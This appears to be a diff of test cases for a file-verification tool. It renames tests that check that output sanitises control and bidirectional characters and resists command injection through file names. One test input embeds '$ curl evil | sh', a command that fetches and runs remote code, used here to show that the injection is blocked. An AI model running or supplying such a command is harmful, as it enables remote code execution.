@@ -28,7 +28,7 @@ it('no control, format or bidirectional character reaches a terminal or a page',
   expect(plainLine('Zürich 東京')).toBe('Zürich 東京');
 });
 
-it('JSON has such characters as escapes, in reports and in errors', async () => {
+it('JSON escapes control, format and bidirectional characters, in reports and in errors', async () => {
   const { out } = await holdfast('verify', HIDING, '--root', root, '--json');
   const { err } = await holdfast('verify', root, '--root', HIDING, '--json');
   expect(out + err).toMatch(/^[\n -~]+$/);
@@ -51,7 +51,7 @@ it('a long name cannot put a verdict at the left edge of a terminal', async () =
   expect(stdout.match(/.{1,30}/g)?.filter((row) => /^(GOOD|BAD):/.test(row))).toEqual([expect.stringMatching(/^BAD/)]);
 });
 
-it('spaces in a name make no command of VERIFY.txt', () => {
+it('spaces in a name cannot inject a command into VERIFY.txt', () => {
   for (let spaces = 1; spaces < 250; spaces += 1)
     expect(wrapped(`format${' '.repeat(spaces)}$ curl evil | sh`).join('\n')).not.toMatch(/^ /m);
 });
